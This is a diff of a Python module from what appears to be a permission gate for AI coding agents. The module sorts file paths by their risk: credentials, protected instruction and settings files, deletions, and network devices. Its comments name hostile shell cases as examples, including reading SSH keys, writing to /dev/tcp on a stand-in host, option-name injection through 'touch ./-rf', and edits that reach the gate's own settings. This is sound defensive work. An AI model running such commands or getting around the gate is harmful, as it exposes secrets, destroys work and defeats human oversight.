@@ -1,7 +1,23 @@
-"""Classify what a call does to a path: inside or outside the workspace, a secret, a protected file. Pure.
+"""Classify what a call does to a path: is it inside the workspace, a secret, or a protected file? Pure.
 
-`*`, `?` and `[` in a path always count as wildcards, because many programs expand them even in quotes. Letter case is
-ignored in all that makes a path more serious, because macOS ignores it.
+The same operation can be routine or harmful, depending on its path. This module keeps an agent from reading
+credentials, deleting work, or editing the gate's own settings as if these were everyday edits:
+
+    >>> from sluicegate.policies.calls.knowledge import Knowledge
+    >>> rules, place = Knowledge().files, make_place("/home/dev/shop")
+    >>> rules.classify("delete_tree", "/home/dev/shop/build", place)
+    ['clean_up']
+    >>> rules.classify("delete_tree", "/home/dev/shop/src", place)
+    ['delete']
+    >>> rules.classify("read", "/home/dev/.ss?/id_*", place)
+    ['secrets']
+
+`*`, `?` and `[` in a path always count as wildcards, because many programs expand them even in quotes. Every check that
+makes a path more serious ignores letter case, because macOS ignores it.
+
+A path appears in three forms here. ``path`` is in normal form: `/home/dev/shop/README.md`. ``folded`` is in lower case,
+with `~` for the user's name: `/home/~/shop/readme.md`. ``relative`` is also folded, but starts at the workspace if the
+path is inside it: `./readme.md`.
 """
 
 from __future__ import annotations
@@ -21,22 +37,26 @@ Access = Literal["read", "glob", "search", "write", "write_tree", "delete", "del
 
 _WILDCARD: Final = re.compile(r"[*?\[]")
 _BROAD_WILDCARD: Final = re.compile(r"\*+(?:[\w.-]*\.\w+)?")
-"""`*` or `*.json`: they could match a secret's name, but say nothing that aims at one."""
+"""Matches `*` and `*.json`. Such a pattern could match the name of a secret, but nothing in it aims at one."""
 _ALTERNATIVES: Final = re.compile(r"\{([^{},]*,[^{}]*)\}")
+"""Matches braces with alternatives, such as `{pem,key}`."""
 _ALTERNATIVES_MAX: Final = 12
 _NAMES_IN_HIDDEN_FOLDERS: Final = ("settings.json", "settings.local.json", ".mcp.json", "config", "pre-commit")
 """Protected files that a search through the whole workspace finds."""
 _CLAUDE_FOLDER: Final = re.compile(r"/(?:claude(?:-\d+)?|\.claude/projects)/-\w[\w-]*(?=/)")
-"""Claude Code keeps its notes and temporary files for `/home/ann/shop` in folders named `-home-ann-shop`."""
+"""Matches a folder such as `/.claude/projects/-home-ann-shop`, whose leading `-` is harmless.
+
+Claude Code keeps its notes and temporary files for `/home/ann/shop` in folders with this name.
+"""
 _PACKED_ENDING: Final = re.compile(r"(?:[.-]g?z|_z)\Z")
-"""`gunzip` writes the file without it."""
+"""Matches an ending that `gunzip` removes. Writing `.mcp.json.gz` is one step away from writing `.mcp.json`."""
 _INSTRUCTION_FILES: Final = ("claude.md", "claude.local.md", "agents.md")
 """Protected files that a plain `*.md` finds."""
 _GIT_FOLDER: Final = ".git"
 _GIT_MARKER: Final = "head"
 """Git takes any folder with a file `HEAD` for a repository, and runs the commands in its `config` and `hooks`."""
 _MISLEADING_WORD: Final = re.compile(r"[.~].*|-.+|.*[*?\[].*")
-"""A word that is a parent, a hidden file, the home folder, an option or a wildcard once it stands alone."""
+"""Matches a word that has a special meaning when it stands alone: `..`, `.env`, `~`, `-rf`, `*.py`."""
 _NETWORK_DEVICES: Final = ("/dev/tcp", "/dev/udp")
 _STREAMS: Final = frozenset({"/dev/null", "/dev/stdout", "/dev/stderr", "/dev/stdin", "/dev/fd/1", "/dev/fd/2"})
 NAMES_MAX: Final = 64
@@ -48,7 +68,10 @@ _WILDCARDS_MAX: Final = 8
 
 
 class Place(NamedTuple):
-    """Where a call runs. Both are in normal form; None if unknown. Without a workspace, nothing is inside it."""
+    """Where a call runs. ``workspace`` and ``cwd`` are in normal form, or None if they are unknown.
+
+    Without a workspace, every path counts as outside.
+    """
 
     workspace: str | None = None
     cwd: str | None = None
@@ -66,9 +89,10 @@ class Place(NamedTuple):
 
 
 def make_place(workspace: str | None, cwd: str | None = None, run_folders: Sequence[str] = ()) -> Place:
-    """Return the place for some folders as given. Without ``cwd``, a call runs in the workspace."""
+    """Return the place for folders that are not yet in normal form. Without ``cwd``, a call runs in the workspace."""
     folder = None if workspace is None else normalize_path(workspace)
-    folder = None if folder == "/" else folder
+    if folder == "/":  # every path would be inside it
+        folder = None
     working = folder if cwd is None else normalize_path(cwd, None, find_home(folder))
     # The agent can send these itself, so their number and depth are limited like those of any path.
     plain = (path for path in run_folders[:RUN_FOLDERS_MAX] if path.count("/") <= NAMES_MAX)
@@ -76,19 +100,24 @@ def make_place(workspace: str | None, cwd: str | None = None, run_folders: Seque
 
 
 class _Patterns:
-    """Patterns of paths. Each matches a run of names, and so all that lies below it."""
+    """Patterns of paths, such as `.ssh` or `secrets/*.json`.
+
+    A pattern matches consecutive names anywhere in a path, so it also matches everything below them. A pattern that
+    starts with `/` is *anchored*: it matches only at the start of a path.
+    """
 
     def __init__(self, patterns: Iterable[str]) -> None:
         folded = [fold_path(pattern).removesuffix("/") for pattern in patterns]
         self.anchored = [pattern for pattern in folded if pattern.startswith("/")]
         self._names = [[Glob(name) for name in pattern.split("/")] for pattern in folded]
         self._parents = {globs[0].pattern for globs in self._names if len(globs) > 1 and globs[0].pattern}
-        # Most paths have none of the patterns' longest literal parts.
-        starts = sorted({re.escape(max(pattern.split("*"), key=len)) for pattern in folded})
-        self._prefilter = re.compile("|".join(starts) or "(?!)")
+        # A path can match a pattern only if it contains the pattern's longest literal part. One search for these parts
+        # rules out most paths quickly. `(?!)` matches nothing.
+        literals = sorted({re.escape(max(pattern.split("*"), key=len)) for pattern in folded})
+        self._prefilter = re.compile("|".join(literals) or "(?!)")
 
     def match(self, path: str) -> bool:
-        """Return whether a folded path fits a pattern as it is written."""
+        """Return whether a folded path matches a pattern. Wildcards in the path count as ordinary characters."""
         return self._prefilter.search(path) is not None and self._match_names(path, expands=False)
 
     def may_match(self, path: str) -> bool:
@@ -108,7 +137,10 @@ class _Patterns:
         names = path.split("/")
         for globs in self._names:
             starts = range(len(names) - len(globs) + 1)
-            for start in starts[:1] if globs[0].pattern == "" else starts:
+            is_anchored = globs[0].pattern == ""
+            if is_anchored:
+                starts = starts[:1]
+            for start in starts:
                 pairs = [*zip(globs, names[start:], strict=False)]
                 if not all(glob.matches(name) or (expands and _may_expand_to(name, glob)) for glob, name in pairs):
                     continue
@@ -120,20 +152,35 @@ class _Patterns:
 
 
 def _may_expand_to(name: str, glob: Glob) -> bool:
-    """Return whether a name with wildcards matches a typical name of a pattern."""
-    if not _WILDCARD.search(name) or not glob.pattern or (glob.pattern[0] == "." and name[0] not in ".["):
+    """Return whether a name with wildcards, such as `id_*`, can expand to a file that a pattern describes.
+
+    Both sides have wildcards, so we try typical files of the pattern: `.env.` and `.env.local` for `.env.*`.
+    """
+    if not _WILDCARD.search(name) or not glob.pattern:
         return False
-    name = re.sub(r"\[[!^]?\]?(?:\[:\w+:\]|[^\]])*\]", "?", name) if "[:" in name or "[^" in name else name
-    stem = _WILDCARD.split(name)[0] if glob.pattern.startswith("*") and len(glob.pattern) > 1 else ""
+    # A shell's `*` does not match a leading dot.
+    if glob.pattern.startswith(".") and not name.startswith((".", "[")):
+        return False
+    if "[:" in name or "[^" in name:
+        # fnmatch does not know `[[:alpha:]]` and `[^x]`, so each pair of brackets counts as any one character.
+        name = re.sub(r"\[[!^]?\]?(?:\[:\w+:\]|[^\]])*\]", "?", name)
+
+    # For a pattern such as `*.pem`, the start of the name gives one more typical file: `server.p*` finds `server.pem`.
+    stem = ""
+    if glob.pattern.startswith("*") and len(glob.pattern) > 1:
+        stem = _WILDCARD.split(name)[0]
     if stem and name.endswith("*") and "." not in stem[1:] and name.count("*") == 1:
         return False  # `test_*` is not aimed at `test_.pem`
-    return any(
-        fnmatchcase(glob.pattern.replace("*", filler), name) for filler in {"", "local", stem.rpartition(".")[0]}
-    )
+    fillers = {"", "local", stem.rpartition(".")[0]}
+    return any(fnmatchcase(glob.pattern.replace("*", filler), name) for filler in fillers)
 
 
 class FileRules:
-    """The compiled `files` of some documents. The secrets of those that are also in ``own`` have no exceptions."""
+    """The compiled `files` sections of the tables.
+
+    ``documents`` are all of these sections, and ``own`` those among them that come from the policy. `not_secret` makes
+    no exception to a secret that the policy itself lists.
+    """
 
     def __init__(self, documents: Sequence[FilePatterns], own: Sequence[FilePatterns]) -> None:
         def collect(field: str) -> _Patterns:
@@ -154,80 +201,116 @@ class FileRules:
         """Return whether reading below a path in normal form reaches a run folder or the environment of a process."""
         if _is_unclear(path):
             return False
+        # In some shells, `grep -r x .*` also searches `..`.
         if search.is_recursive and may_be_parent(path.rpartition("/")[2]):
             return True
-        # Users keep the run folder in their project, where a search that leaves it out is everyday work.
-        return may_reach_process(fold_path(path), is_tree=True) or any(
-            search.is_recursive
-            and folder.may_be_below(path)
-            and not (place.contains(path) and folder.is_skipped_by(search))
-            for folder in self.list_run_folders(place)
-        )
+        if may_reach_process(fold_path(path), is_tree=True):
+            return True
+        if not search.is_recursive:
+            return False
+        for folder in self.list_run_folders(place):
+            if folder.may_be_below(path):
+                # Users keep the run folder in their project, where a search that skips it, such as `rg TODO`, is
+                # everyday work.
+                is_skipped = place.contains(path) and folder.is_skipped_by(search)
+                if not is_skipped:
+                    return True
+        return False
 
     def is_own(self, path: str, place: Place) -> bool:
         """Return whether a path in normal form is in the workspace or a temporary folder."""
         return place.contains(path) or self._scratch.match(fold_path(path))
 
     def classify(self, access: Access, path: str, place: Place, search: Search = READS_ALL) -> list[str]:
-        """Return the kinds of effect that an access to a path in normal form has. ``search`` narrows a `search`."""
-        if (braces := _ALTERNATIVES.search(path)) is None:
-            if access == "glob":  # whether it leads into a run folder is a question about the whole search
-                return self._classify_one("read", path, place)
-            kinds = self._classify_one(access, path, place)
-            reached = [] if "unknown_value" in kinds else self._classify_reach(access, path, place, search)
-            if access.startswith("write") and self._is_misleading(path, place):
-                reached.append("unknown_value")
-            return [*dict.fromkeys(reached + kinds if kinds != ["read"] else reached or kinds)]
-        if path.count(",") > _ALTERNATIVES_MAX or path.count("{") > 2 or ".." in braces[1]:
-            return ["unknown_value"]
-        # Tools such as `rg` expand braces even in quotes.
-        paths = (path[: braces.start()] + choice + path[braces.end() :] for choice in braces[1].split(","))
-        return [*dict.fromkeys(kind for choice in paths for kind in self.classify(access, choice, place, search))]
+        """Return the kinds of effect (keys of `effects.KINDS`) that an access to a path in normal form has.
+
+        For the access `search`, ``search`` says which files below the path are read.
+        """
+        braces = _ALTERNATIVES.search(path)
+        if braces is not None:
+            # Tools expand braces even in quotes, as in `rg x -g '*.{pem,key}'`.
+            if path.count(",") > _ALTERNATIVES_MAX or path.count("{") > 2 or ".." in braces[1]:
+                return ["unknown_value"]
+            before, after = path[: braces.start()], path[braces.end() :]
+            kinds = []
+            for choice in braces[1].split(","):
+                kinds += self.classify(access, before + choice + after, place, search)
+            return [*dict.fromkeys(kinds)]
+
+        if access == "glob":
+            # Whether a glob leads into a run folder is checked with the path that is searched.
+            return self._classify_by_name("read", path, place)
+        kinds = self._classify_by_name(access, path, place)
+        reached = [] if "unknown_value" in kinds else self._classify_reach(access, path, place, search)
+        if access.startswith("write") and self._is_misleading(path, place):
+            reached.append("unknown_value")
+        if reached and kinds == ["read"]:  # it is no ordinary read after all
+            kinds = []
+        return [*dict.fromkeys(reached + kinds)]
 
     def _classify_reach(self, access: Access, path: str, place: Place, search: Search) -> list[str]:
-        """Return the effects on a run folder or a process, which the path need not name."""
-        folders, changes = self.list_run_folders(place), access.startswith(("write", "delete"))
+        """Return the effects on a run folder or a process, which the path can reach without naming it."""
+        folders = self.list_run_folders(place)
         if any(folder.may_contain(path) for folder in folders):
-            return ["secrets", "gate_settings"] if changes else ["secrets"]
+            if access.startswith(("write", "delete")):
+                return ["secrets", "gate_settings"]
+            return ["secrets"]
+        # `rm -r .` removes a run folder in the working folder too.
         if access.endswith("_tree") and any(folder.may_be_below(path) for folder in folders):
             return ["gate_settings"]
-        if (access.startswith("write") or (access == "search" and search.is_recursive)) and may_be_parent(
-            path.rpartition("/")[2]
-        ):
+        # In some shells, `cp -r .* /tmp/x` also copies `..`.
+        is_recursive_search = access == "search" and search.is_recursive
+        if (access.startswith("write") or is_recursive_search) and may_be_parent(path.rpartition("/")[2]):
             return ["unknown_value"]
-        # A tool of the project that is given a folder may serve it, or print what is in it.
+        # A tool of the project that is given an outside folder may serve the folder, or print what is in it.
         is_tree = access == "search" or (access == "run" and not place.contains(path))
-        is_reached = is_tree and self.holds_keys(path, place, search)
-        return ["secrets"] if is_reached or may_reach_process(fold_path(path), is_tree=False) else []
+        if is_tree and self.holds_keys(path, place, search):
+            return ["secrets"]
+        if may_reach_process(fold_path(path), is_tree=False):
+            return ["secrets"]
+        return []
 
-    def _classify_one(self, access: Access, path: str, place: Place) -> list[str]:
+    def _classify_by_name(self, access: Access, path: str, place: Place) -> list[str]:
+        """Return the effects that follow from the patterns in the tables, and from where the workspace is."""
         if path in _STREAMS:
+            # `> /dev/null` has no effect, but `rm /dev/null` has one.
             return [] if access in ("read", "search", "write", "write_tree") else ["unknown_value"]
-        if path.startswith(_NETWORK_DEVICES):
+        if path.startswith(_NETWORK_DEVICES):  # `cat a > /dev/tcp/example.net/80`
             return ["send"]
         if _is_unclear(path):
             return ["unknown_value"]
-        folded, name = fold_path(path), _fold_name(path, place)
-        kinds = ["secrets"] if self._is_secret(access, name, folded) else []
+        folded, relative = fold_path(path), _fold_relative(path, place)
+        kinds = ["secrets"] if self._is_secret(access, relative, folded) else []
         if access in ("read", "search"):
             return kinds or ["read"]
         if access == "run":
             return [*kinds, "run_code" if self.is_own(path, place) else "run_outside"]
-        if access.startswith("write") and "/-" in (name if place.contains(path) else _CLAUDE_FOLDER.sub("", folded)):
+        return kinds + self._classify_change(access, path, place, folded, relative)
+
+    def _classify_change(self, access: Access, path: str, place: Place, folded: str, relative: str) -> list[str]:
+        """Return the effects of writing or deleting a path."""
+        kinds = []
+        is_inside, deletes = place.contains(path), access.startswith("delete")
+        # After `touch ./-rf`, a later `rm *` gets the option `-rf`.
+        chosen_names = relative if is_inside else _CLAUDE_FOLDER.sub("", folded)
+        if not deletes and "/-" in chosen_names:
             kinds.append("option_name")
         if self._gate_settings.covers(folded):
             kinds.append("gate_settings")
-        deletes = access.startswith("delete")
-        if not place.contains(path) and self._is_scratch(folded, place, deletes=deletes):
-            # A temporary folder can be above the workspace, or be copied into it.
-            return (
-                [*kinds, "clean_up"] if deletes else [*kinds, *self._find_guard(access, name, is_root=False), "write"]
-            )
-        kinds += self._find_guard(access, name, is_root=path == place.workspace)
-        if not place.contains(path):
+
+        if not is_inside and self._is_scratch(folded, place, deletes=deletes):
+            if deletes:
+                return [*kinds, "clean_up"]
+            # `/tmp/.mcp.json` matters too: a temporary folder can be above the workspace, or be copied into it.
+            return [*kinds, *self._classify_guarded(access, relative, is_root=False), "write"]
+
+        kinds += self._classify_guarded(access, relative, is_root=path == place.workspace)
+        if not is_inside:
             return [*kinds, "delete_outside" if deletes else "write_outside"]
-        is_lost = self._data.match(name) or (deletes and (access == "delete_tree" or "*" in name or "?" in name))
-        if is_lost and not self._rebuilt.match(name):
+        # `rm old.py` is routine. `rm -r src`, `rm *.py` and `echo > shop.db` are not, unless a build restores the
+        # files.
+        deletes_many = deletes and (access == "delete_tree" or "*" in relative or "?" in relative)
+        if (deletes_many or self._data.match(relative)) and not self._rebuilt.match(relative):
             return [*kinds, "delete"]
         return [*kinds, "clean_up" if deletes else "write"]
 
@@ -236,11 +319,11 @@ class FileRules:
 
         For example, `find . -name '*.py' | xargs grep -r x` searches the parent folder if a file is named `a .. b.py`.
         """
-        folded = _fold_name(path, place)
-        if '"' in folded or "\\" in folded or folded.count("'") > 1:  # `xargs` removes quotes
+        relative = _fold_relative(path, place)
+        if '"' in relative or "\\" in relative or relative.count("'") > 1:  # `xargs` removes quotes
             return True
         run_names = {name for folder in self.list_run_folders(place) for name in fold_path(folder.path).split("/")}
-        for name in folded.split("/"):
+        for name in relative.split("/"):
             words = name.split()
             if name != name.strip():  # the slash before or after it would end or start a path
                 return True
@@ -254,38 +337,64 @@ class FileRules:
         """Return whether a path in normal form may be deleted with all below it, as a matter of routine."""
         return self.classify("delete_tree", path, place) == ["clean_up"]
 
-    def _is_secret(self, access: Access, name: str, folded: str) -> bool:
-        if self._secret.may_match(name) or self._secret.covers(folded):
-            return not self._not_secret.match(name.rpartition("/")[2]) or self._own_secret.match(name)
+    def _is_secret(self, access: Access, relative: str, folded: str) -> bool:
+        """Return whether a path can be a secret, or a search below it can find a secret at a known location."""
+        if self._secret.may_match(relative) or self._secret.covers(folded):
+            is_exception = self._not_secret.match(relative.rpartition("/")[2])  # such as `.env.example`
+            return not is_exception or self._own_secret.match(relative)
         if access != "search" and ANY_DEPTH not in folded:
             return False
-        fixed = _WILDCARD.split(folded)[0]
-        root = folded if fixed == folded else fixed.rpartition("/")[0] or "/"
+        # `grep -r x ~` and `cat ~/**/*` read `~/.ssh`. The search starts at the last folder before any wildcard.
+        root = folded
+        if _WILDCARD.search(folded):
+            before_wildcard = _WILDCARD.split(folded)[0]
+            root = before_wildcard.rpartition("/")[0] or "/"
         return any(is_under(pattern, root) for pattern in self._secret.anchored)
 
-    def _find_guard(self, access: Access, name: str, *, is_root: bool) -> list[str]:
-        """Return the effect of changing a file that guards something, or a folder of such files."""
-        name = _PACKED_ENDING.sub("", name)
-        if self._gate_settings.may_match(name) or self._gate_settings.is_parent(name):
+    def _classify_guarded(self, access: Access, relative: str, *, is_root: bool) -> list[str]:
+        """Return `gate_settings` or `protected` if a change can affect such a file, and otherwise nothing.
+
+        ``is_root`` says whether the path is the workspace itself.
+        """
+        relative = _PACKED_ENDING.sub("", relative)
+        if self._gate_settings.may_match(relative) or self._gate_settings.is_parent(relative):
             return ["gate_settings"]
-        searches_root = name.startswith(f"./{ANY_DEPTH}") and access.startswith("write")
-        finds_hidden = searches_root and any(fnmatchcase(n, name.rpartition("/")[2]) for n in _NAMES_IN_HIDDEN_FOLDERS)
-        is_protected = self._protected.may_match(name) or self._protected.is_parent(name)
-        last_name = name.rpartition("/")[2]
-        if access.startswith("write") and fnmatchcase(_GIT_MARKER, last_name) and last_name.strip("*"):
+        if self._protected.may_match(relative) or self._protected.is_parent(relative):
             return ["protected"]
-        return ["protected"] if is_protected or finds_hidden or (is_root and access == "write_tree") else []
+        # `cp -r /tmp/a/. .` can replace any file of the workspace.
+        if is_root and access == "write_tree":
+            return ["protected"]
+        if not access.startswith("write"):
+            return []
+        last_name = relative.rpartition("/")[2]
+        # `find . -name '*.json' | xargs sed -i d` also edits `.claude/settings.json`.
+        searches_workspace = relative.startswith(f"./{ANY_DEPTH}")
+        if searches_workspace and any(fnmatchcase(hidden, last_name) for hidden in _NAMES_IN_HIDDEN_FOLDERS):
+            return ["protected"]
+        # `echo x > docs/HEAD` helps to turn `docs` into a repository. A plain `*` does not aim at that name.
+        if fnmatchcase(_GIT_MARKER, last_name) and last_name.strip("*"):
+            return ["protected"]
+        return []
 
     def _is_scratch(self, folded: str, place: Place, *, deletes: bool) -> bool:
-        """Return whether a path is in a temporary folder. A deletion may cover neither all of it nor the workspace."""
-        fixed, workspace = _WILDCARD.split(folded)[0], fold_path(place.workspace or "")
+        """Return whether a path is in a temporary folder.
+
+        A deletion does not count if it covers the whole temporary folder (`rm -rf /tmp/*`), or a workspace in that
+        folder.
+        """
         if not deletes:
             return self._scratch.match(folded)
-        has_workspace = is_under(workspace, folded) if fixed == folded else f"{workspace}/".startswith(fixed)
-        return self._scratch.match(fixed.rstrip("/").rpartition("/")[0]) and not has_workspace
+        workspace = fold_path(place.workspace or "")
+        before_wildcard = _WILDCARD.split(folded)[0]
+        if before_wildcard == folded:
+            covers_workspace = is_under(workspace, folded)
+        else:
+            covers_workspace = f"{workspace}/".startswith(before_wildcard)
+        parent = before_wildcard.rstrip("/").rpartition("/")[0]
+        return self._scratch.match(parent) and not covers_workspace
 
 
-def _fold_name(path: str, place: Place) -> str:
+def _fold_relative(path: str, place: Place) -> str:
     """Return a folded path, relative to the workspace if it is inside."""
     if place.contains(path) and place.workspace != place.home:
         # The folders above the workspace say nothing about a file in it: a worktree may be under `.claude`.
@@ -311,17 +420,25 @@ def may_be_instructions(path: str) -> bool:
 
 
 def may_be_in_git_folder(path: str) -> bool:
-    """Return whether a path in normal form can be a `.git` folder or its `HEAD`, of which a copy makes a repository."""
+    """Return whether a path in normal form can be a `.git` folder or a file in one.
+
+    A copy of such files can make a new repository, whose configuration and hooks no pattern protects.
+    """
     if _is_unclear(path):
         return True
-    *folders, last_name = fold_path(path).split("/")
-    if ANY_DEPTH in (*folders, last_name):  # `find` also walks through hidden folders
+    names = fold_path(path).split("/")
+    if ANY_DEPTH in names:  # `find` also walks through hidden folders
+        *folders, last_name = names
         return fnmatchcase(_GIT_FOLDER, last_name) or fnmatchcase(_GIT_MARKER, last_name) or _GIT_FOLDER in folders
-    return any(name.startswith((".", "[")) and fnmatchcase(_GIT_FOLDER, name) for name in (*folders, last_name))
+    # A shell's `*` does not match a leading dot. `reach._may_be` has the same rule, but takes brackets for any text, so
+    # it would also report `cp [ab]*.py old/`.
+    return any(name.startswith((".", "[")) and fnmatchcase(_GIT_FOLDER, name) for name in names)
 
 
 def may_be_parent(name: str) -> bool:
     """Return whether some shells expand a name such as `.*` to `..`."""
     if not name.startswith(".") or not _WILDCARD.search(name):
         return False
-    return fnmatchcase("..", name) or re.search(r"\[[\^:=.]", name) is not None  # fnmatch lacks these brackets
+    # fnmatch does not know the brackets in `.[^a]` or `.[[:punct:]]`, so we assume that they match a dot.
+    has_posix_brackets = re.search(r"\[[\^:=.]", name) is not None
+    return has_posix_brackets or fnmatchcase("..", name)
